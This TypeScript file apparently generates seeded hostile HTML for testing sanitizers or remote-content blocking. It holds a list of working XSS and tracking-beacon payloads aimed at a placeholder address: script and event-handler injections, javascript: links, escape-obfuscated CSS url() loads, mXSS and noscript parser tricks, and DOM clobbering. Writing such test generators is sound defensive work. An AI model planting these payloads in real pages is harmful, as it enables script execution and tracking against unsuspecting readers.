/** HTML as those write it who want to know who reads, or to do worse; made from a seed. */

/** Each would load or run something if it could. `URL` stands for an address that tells. */
const TRICKS = [
  "<script>fetch('URL')</script>",
  "<script src='URL'></script>",
  "<img src='URL'>",
  "<img src=x onerror=\"new Image().src='URL'\">",
  "<img srcset='URL 1x, URL 2x'>",
  "<picture><source srcset='URL'><img></picture>",
  "<svg onload=\"fetch('URL')\"><image href='URL' /><use href='URL#x' /></svg>",
  "<svg><animate onbegin=\"fetch('URL')\" attributeName=x dur=1s /></svg>",
  "<svg><foreignObject><iframe src='URL'></iframe></foreignObject></svg>",
  "<math><mtext><table><mglyph><style><!--</style><img title='--&gt;&lt;img src=URL&gt;'></table></mtext></math>",
  "<style>@import 'URL'; body { background: url(URL) } @font-face { font-family: f; src: url(URL) }</style><p style='font-family:f'>f</p>",
  "<style>li { list-style-image: url(URL) } p::before { content: url(URL) }</style><li>x<p>y",
  "<link rel=stylesheet href='URL'><link rel=prefetch href='URL'><link rel=dns-prefetch href='URL'><link rel=preload as=image href='URL'>",
  "<meta http-equiv=refresh content='0; url=URL'>",
  "<base href='URL'><img src=relative.png>",
  "<iframe src='URL'></iframe><iframe srcdoc=\"<script>parent.hacked = 1; fetch('URL')</script>\"></iframe>",
  "<object data='URL'></object><embed src='URL'><applet code='URL'></applet>",
  "<video poster='URL' autoplay><source src='URL'></video><audio src='URL' autoplay></audio>",
  "<body background='URL' onload=\"fetch('URL')\">",
  "<table background='URL'><td background='URL'>x</table>",
  "<div style='background-image:url(URL);cursor:url(URL),auto;mask:url(URL)'>x</div>",
  "<div style=\"background:image-set('data:,' .1x,'URL' 1x)\">x</div><style>p { background: -webkit-image-set('URL' 1x) }</style>",
  "<div style='background:url(\u00a0data:/../URL)'>x</div><div style='background:u\\72l(URL)'>y</div>",
  "<input type=image src='URL'><form action='URL'><button autofocus onfocus=\"fetch('URL')\">x</button></form>",
  "<details open ontoggle=\"fetch('URL')\"><summary>x</summary></details>",
  "<style>@\\69mport 'URL'; p { background: \\55 \\r\\00006c(URL) } b { background: image\\-set('URL' 1x) }</style><b>x</b>",
  "<style>i { content: '\\\\'; background: \\75rl(URL) }</style><i>x</i>",
  "<a href=\"javascript:fetch('URL')\">x</a><a href='URL' ping='URL'>y</a>",
  "<marquee onstart=\"fetch('URL')\">x</marquee>",
  "<noscript><p title='</noscript><img src=URL>'></noscript>",
  "<template><img src='URL'></template><frameset><frame src='URL'></frameset>",
  "<img name=attributes><img name=ownerDocument><form id=cookie><input name=body></form><img src='URL'>",
  "<portal src='URL'></portal><track src='URL'><bgsound src='URL'>",
  "<div style='width:expression(fetch(\"URL\"));behavior:url(URL);-moz-binding:url(URL)'>x</div>",
];

const WRAPPERS = [
  "*",
  "<div>*</div>",
  "<table><tr><td>*",
  "<b><i>*</b></i>",
  "<!-- * -->*",
  "<p title='>'>*",
  "<select>*</select>*",
  "<title>*</title>*",
  "<textarea>*</textarea>*",
];

/** Small generator whose numbers depend on the seed alone (mulberry32). */
export function randomNumbers(seed: number): () => number {
  let state = seed;
  return () => {
    state = (state + 0x6d2b79f5) | 0;
    let mixed = Math.imul(state ^ (state >>> 15), 1 | state);
    mixed = (mixed + Math.imul(mixed ^ (mixed >>> 7), 61 | mixed)) ^ mixed;
    return ((mixed ^ (mixed >>> 14)) >>> 0) / 2 ** 32;
  };
}

export function hostileHtml(seed: number, address: string): string {
  const random = randomNumbers(seed);
  const pick = (items: string[]) => items[Math.floor(random() * items.length)] ?? "";
  const tricks = Array.from({ length: 6 }, (_, number) => {
    const trick = pick(TRICKS).replaceAll("URL", `${address}${seed}-${number}`);
    return pick(WRAPPERS).replaceAll("*", () => (random() < 0.2 ? trick.toUpperCase() : trick));
  });
  return `<p>Hello</p>${tricks.join("\n")}`;
}

export function allTricks(address: string): string {
  return TRICKS.map((trick, number) => trick.replaceAll("URL", `${address}all-${number}`)).join("\n");
}
